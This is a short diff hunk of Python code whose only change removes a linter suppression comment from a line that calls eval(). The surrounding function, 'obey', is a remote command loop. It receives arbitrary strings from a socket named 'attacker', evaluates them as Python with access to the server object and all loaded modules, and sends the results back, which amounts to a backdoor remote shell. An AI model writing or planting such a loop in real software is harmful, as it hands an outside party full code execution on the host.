@@ -22,7 +22,7 @@ def obey(server: Any) -> None:
     names = {"server": server, "mesh": server.mesh, "helper": server.helper, "attempt": attempt, **sys.modules}
     while order := attacker.recv(1 << 17):
         try:
-            answer = repr(eval(order, names))  # noqa: S307
+            answer = repr(eval(order, names))
         except Exception as error:
             answer = repr(type(error).__name__)
         attacker.send(answer.encode())
